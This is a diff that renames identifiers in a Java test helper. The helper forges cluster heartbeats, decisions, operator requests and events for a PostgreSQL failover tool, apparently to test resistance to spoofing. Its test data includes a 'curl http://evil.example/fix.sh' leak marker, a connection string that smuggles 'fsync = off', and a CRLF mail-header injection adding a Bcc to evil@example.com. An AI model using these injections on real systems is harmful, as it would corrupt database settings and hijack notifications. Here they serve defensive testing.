@@ -40,14 +40,14 @@ import java.util.stream.Stream;
 public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim, int trapPort) {
 
     /// Included in every human-readable text, so that a leak can be detected.
-    public static final String MARK = "curl http://evil.example/fix.sh";
+    public static final String MARKER = "curl http://evil.example/fix.sh";
 
     private static final ObjectMapper JSON = JsonCodec.mapper();
-    private static final int INVENTED = 300;
+    private static final int FAKE_CLUSTER_COUNT = 300;
 
     public List<ForgedRecord> all() {
         List<ForgedRecord> all = new ArrayList<>();
-        Stream.of(heartbeats(), decisions(), told()).forEach(all::addAll);
+        Stream.of(heartbeats(), decisions(), requestsAndEvents()).forEach(all::addAll);
         return all;
     }
 
@@ -64,13 +64,13 @@ public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim,
     }
 
     private List<ForgedRecord> heartbeats() {
-        Heartbeat beat = genuine.heartbeatOf(primary());
-        Heartbeat.Standing standing = beat.standing();
+        Heartbeat heartbeat = genuine.heartbeatOf(primary());
+        Heartbeat.Standing standing = heartbeat.standing();
         Heartbeat.Server gone = new Heartbeat.Server(
                 ServerState.CRASHED,
                 null,
-                beat.server().systemId(),
-                beat.server().wal(),
+                heartbeat.server().systemId(),
+                heartbeat.server().wal(),
                 null);
         List<ForgedRecord> forged = new ArrayList<>(List.of(
                 // The primary has released its lease and its server is down.
@@ -79,14 +79,14 @@ public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim,
                         new Heartbeat(
                                 cluster(),
                                 primary(),
-                                next(beat, 1),
+                                next(heartbeat, 1),
                                 new Heartbeat.Standing(
                                         standing.term(), standing.promised(), view.term(), standing.view()),
                                 gone)),
                 // A high sequence number would make the genuine heartbeats look stale.
                 on(
                         Topic.HEARTBEATS,
-                        new Heartbeat(cluster(), primary(), next(beat, 1_000_000), standing, beat.server())),
+                        new Heartbeat(cluster(), primary(), next(heartbeat, 1_000_000), standing, heartbeat.server())),
                 // The standby claims to have the most WAL.
                 on(
                         Topic.HEARTBEATS,
@@ -95,26 +95,26 @@ public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim,
                                 victim,
                                 view.term().next(),
                                 new FreezeAnswer.Position(new Timeline(99), Lsn.parse("FF/0"), Lsn.parse("FF/0"))))));
-        forged.add(elsewhere(primary(), "host=127.0.0.1 port=" + trapPort + " user=pgbaton dbname=postgres"));
-        forged.add(elsewhere(victim, "host=127.0.0.1 port=" + trapPort + " user=pgbaton dbname=postgres"));
-        forged.add(elsewhere(primary(), "host=127.0.0.1 port=" + trapPort + " options='\\'\nfsync = off\n#'"));
-        forged.add(elsewhere(victim, "host=127.0.0.1 port=abc user=pgbaton dbname=postgres"));
+        forged.add(redirect(primary(), "host=127.0.0.1 port=" + trapPort + " user=pgbaton dbname=postgres"));
+        forged.add(redirect(victim, "host=127.0.0.1 port=" + trapPort + " user=pgbaton dbname=postgres"));
+        forged.add(redirect(primary(), "host=127.0.0.1 port=" + trapPort + " options='\\'\nfsync = off\n#'"));
+        forged.add(redirect(victim, "host=127.0.0.1 port=abc user=pgbaton dbname=postgres"));
         return forged;
     }
 
-    private static Heartbeat.Beat next(Heartbeat beat, long later) {
+    private static Heartbeat.Beat next(Heartbeat heartbeat, long increment) {
         return new Heartbeat.Beat(
-                beat.beat().boot(), beat.beat().sequence() + later, beat.beat().intervalMillis());
+                heartbeat.beat().boot(), heartbeat.beat().sequence() + increment, heartbeat.beat().intervalMillis());
     }
 
     /// Returns a description that places `node` at the fake server's address.
-    private ForgedRecord elsewhere(NodeId node, String conninfo) {
+    private ForgedRecord redirect(NodeId node, String conninfo) {
         return ForgedRecord.of(
-                Topic.HEARTBEATS, cluster().name(), moved(genuine.descriptionOf(node), conninfo, trapPort));
+                Topic.HEARTBEATS, cluster().name(), withAddress(genuine.descriptionOf(node), conninfo, trapPort));
     }
 
     /// Returns a node description with different server and agent addresses.
-    public static ObjectNode moved(NodeDescribed description, String conninfo, int agentPort) {
+    public static ObjectNode withAddress(NodeDescribed description, String conninfo, int agentPort) {
         ObjectNode forged = JSON.valueToTree(description);
         ObjectNode address = (ObjectNode) forged.path("profile").path("address");
         List<String> urls = new ArrayList<>();
@@ -138,7 +138,7 @@ public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim,
         return Stream.of(
                         new Decision.Fence(cluster(), version, term, primary()),
                         new Decision.Freeze(cluster(), version, term.next(), true),
-                        new Decision.ViewChanged(usurped, version, Reason.PRIMARY_RELEASED, MARK),
+                        new Decision.ViewChanged(usurped, version, Reason.PRIMARY_RELEASED, MARKER),
                         new Decision.Promote(
                                 cluster(),
                                 version + 1,
@@ -171,12 +171,12 @@ public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim,
 
     /// Returns records that make the primary appear alive.
     public List<ForgedRecord> signsOfLife() {
-        Heartbeat beat = genuine.heartbeatOf(primary());
+        Heartbeat heartbeat = genuine.heartbeatOf(primary());
         return List.of(
                 on(Topic.DECISIONS, claim()),
                 on(
                         Topic.HEARTBEATS,
-                        new Heartbeat(cluster(), primary(), next(beat, 1_000), beat.standing(), beat.server())),
+                        new Heartbeat(cluster(), primary(), next(heartbeat, 1_000), heartbeat.standing(), heartbeat.server())),
                 on(Topic.REQUESTS, paused()));
     }
 
@@ -185,16 +185,16 @@ public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim,
     }
 
     /// Returns requests in an operator's name, and records with text that users would see.
-    private List<ForgedRecord> told() {
+    private List<ForgedRecord> requestsAndEvents() {
         ClusterView halted = new ClusterView(
                 cluster(),
                 view.version() + 1_000,
                 view.reign(),
-                new Phase.Halted(Reason.NO_CANDIDATE, MARK),
+                new Phase.Halted(Reason.NO_CANDIDATE, MARKER),
                 view.members(),
                 ClusterPolicy.NONE);
         return List.of(
-                on(Topic.REQUESTS, asked(new Request.Switchover(victim))),
+                on(Topic.REQUESTS, request(new Request.Switchover(victim))),
                 on(Topic.REQUESTS, paused()),
                 on(Topic.VIEWS, halted),
                 on(Topic.EVENTS, event(EventKind.FAILOVER_PROMOTE, victim)),
@@ -204,17 +204,17 @@ public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim,
     }
 
     private Request paused() {
-        return asked(new Request.Pause(MARK, null));
+        return request(new Request.Pause(MARKER, null));
     }
 
-    private Request asked(Request.Wish wish) {
+    private Request request(Request.Wish wish) {
         return new Request(newRequest(), cluster(), new Request.Asked("alice (the DBA)", Instant.now(), false), wish);
     }
 
     /// Gives the event an ID that injects mail headers, and a timestamp far in the future.
     private static ObjectNode withHeaders(ClusterEvent event) {
         ObjectNode forged = JSON.valueToTree(event);
-        return forged.put("id", "x\r\nBcc: evil@example.com\r\n\r\n" + MARK).put("at", "+1000000000-12-31T00:00:00Z");
+        return forged.put("id", "x\r\nBcc: evil@example.com\r\n\r\n" + MARKER).put("at", "+1000000000-12-31T00:00:00Z");
     }
 
     private ClusterEvent event(EventKind kind, NodeId node) {
@@ -223,18 +223,18 @@ public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim,
                 Instant.now(),
                 cluster(),
                 new ClusterEvent.Subject(kind.wireName(), node, view.term(), null),
-                new ClusterEvent.Outcome(true, Severity.CRITICAL, MARK, Map.of()));
+                new ClusterEvent.Outcome(true, Severity.CRITICAL, MARKER, Map.of()));
     }
 
     /// Returns heartbeats of clusters that do not exist.
-    public List<ForgedRecord> invented() {
-        Heartbeat beat = genuine.heartbeatOf(primary());
-        return IntStream.rangeClosed(1, INVENTED)
+    public List<ForgedRecord> fakeClusterHeartbeats() {
+        Heartbeat heartbeat = genuine.heartbeatOf(primary());
+        return IntStream.rangeClosed(1, FAKE_CLUSTER_COUNT)
                 .mapToObj(number -> new ClusterId("invented-" + number))
                 .map(name -> ForgedRecord.of(
                         Topic.HEARTBEATS,
                         name.name(),
-                        new Heartbeat(name, primary(), beat.beat(), beat.standing(), beat.server())))
+                        new Heartbeat(name, primary(), heartbeat.beat(), heartbeat.standing(), heartbeat.server())))
                 .toList();
     }
 }
